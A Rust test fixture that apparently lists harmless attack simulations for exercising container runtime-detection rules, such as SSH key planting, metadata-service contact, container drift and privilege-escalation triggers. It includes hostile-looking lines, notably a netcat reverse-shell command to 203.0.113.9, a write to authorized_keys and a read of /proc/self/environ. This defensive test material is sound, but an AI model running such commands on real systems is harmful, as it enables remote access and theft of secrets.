//! Attacks that run in a privileged container, because they change system directories or their
//! rules only apply to containers.

use tiercel_tests::harness::workloads::attack_steps::{AttackStep, step};

pub(crate) const ATTACKS: &[AttackStep] = &[
    step(
        "ssh-key",
        "Adding ssh keys to authorized_keys",
        "mkdir -p /home/ann/.ssh; echo 'ssh-rsa none' | tee /home/ann/.ssh/authorized_keys > /dev/null",
    ),
    step(
        "read-ssh",
        "Read ssh information",
        "touch /home/ann/.ssh/known_hosts; cat /home/ann/.ssh/known_hosts",
    ),
    step(
        "unshare",
        "Change namespace privileges via unshare",
        "setpriv --bounding-set -sys_admin unshare --uts true 2> /dev/null",
    ),
    step(
        "metadata-service",
        "Contact EC2 Instance Metadata Service From Container",
        "bash -c ': > /dev/tcp/169.254.169.254/80'",
    ),
    step(
        "drift-chmod",
        "Container Drift Detected (chmod)",
        "touch $T/new; chmod 755 $T/new",
    ),
    step(
        "drift-create",
        "Container Drift Detected (open+create)",
        "python3 -c \"import os; os.open('new-program', os.O_CREAT | os.O_WRONLY, 0o755)\"",
    ),
    step("dev", "Create files below dev", "touch /dev/own"),
    step(
        "debugfs",
        "Debugfs Launched in Privileged Container",
        "named true debugfs -V",
    ),
    step(
        "decode",
        "Decoding Payload in Container",
        "echo aGVsbG8= | base64 -d > /dev/null",
    ),
    step(
        "release-agent",
        "Detect release_agent File Container Escapes",
        "sh -c \"echo 'hello' > release_agent\"",
    ),
    step(
        "dropped",
        "Drop and execute new binary in container",
        "mkdir $T/l $T/o $T/s; mount -t tmpfs none $T/s; mkdir $T/s/u $T/s/w\n\
         mount -t overlay -o lowerdir=$T/l,upperdir=$T/s/u,workdir=$T/s/w none $T/o; cp /bin/true $T/o/dropped; $T/o/dropped",
    ),
    step(
        "kubectl",
        "Kubernetes Client Tool Launched in Container",
        "named true kubectl get pods",
    ),
    step(
        "download",
        "Launch Ingress Remote File Copy Tools in Container",
        "named true wget -V",
    ),
    step(
        "package-manager",
        "Launch Package Management Process in Container",
        "named true apk version",
    ),
    step(
        "copy-tool",
        "Launch Remote File Copy Tools in Container",
        "named true scp",
    ),
    step(
        "network-tool",
        "Launch Suspicious Network Tool in Container",
        "named true nmap -sn 203.0.113.9/32",
    ),
    step("binary-directory", "Mkdir binary dirs", "mkdir /bin/own"),
    step(
        "binary-renamed",
        "Modify binary dirs",
        "mv /bin/true /bin/true.own; mv /bin/true.own /bin/true",
    ),
    step(
        "entrypoint",
        "Modify Container Entrypoint",
        "python3 -c \"import os; os.open('/proc/self/fd/1', os.O_WRONLY)\" > $T/out",
    ),
    step(
        "mount",
        "Mount Launched in Privileged Container",
        "mkdir $T/m; mount -t tmpfs none $T/m",
    ),
    step(
        "netcat",
        "Netcat Remote Code Execution in Container",
        "named true nc -e /bin/sh 203.0.113.9 22",
    ),
    step(
        "packet-socket",
        "Packet socket created in container",
        "python3 -c 'import socket; socket.socket(socket.AF_PACKET, socket.SOCK_RAW, 768)'",
    ),
    step(
        "pkexec",
        "Polkit Local Privilege Escalation Vulnerability (CVE-2021-4034)",
        "cp /bin/true $T/pkexec; setpriv --reuid 1 --clear-groups $T/pkexec",
    ),
    step(
        "environ",
        "Read environment variable from /proc files",
        "cat /proc/self/environ > /dev/null",
    ),
    step(
        "sudoedit",
        "Sudo Potential Privilege Escalation",
        "named true sudoedit -u daemon -s 'ls\\'",
    ),
    step(
        "login",
        "System user interactive",
        "cp /bin/true $T/login; setpriv --reuid 1 --regid 1 --clear-groups $T/login",
    ),
    step(
        "userfaultfd",
        "Unprivileged Delegation of Page Faults Handling to a Userspace Process",
        "setpriv --reuid 1 --clear-groups python3 -c \
         \"import ctypes, os; ctypes.CDLL(None).syscall(282 if 'aarch64' in os.uname() else 323, 1)\"",
    ),
    step("write-bin", "Write below binary dir", "touch /bin/own-file"),
    step("write-etc", "Write below etc", "touch /etc/own-file"),
    step(
        "write-lib",
        "Write below monitored dir",
        "touch /lib/own-file",
    ),
    step("write-root", "Write below root", "touch /root/own-file"),
    step(
        "write-rpm",
        "Write below rpm database",
        "mkdir -p /var/lib/rpm; touch /var/lib/rpm/own-file",
    ),
];
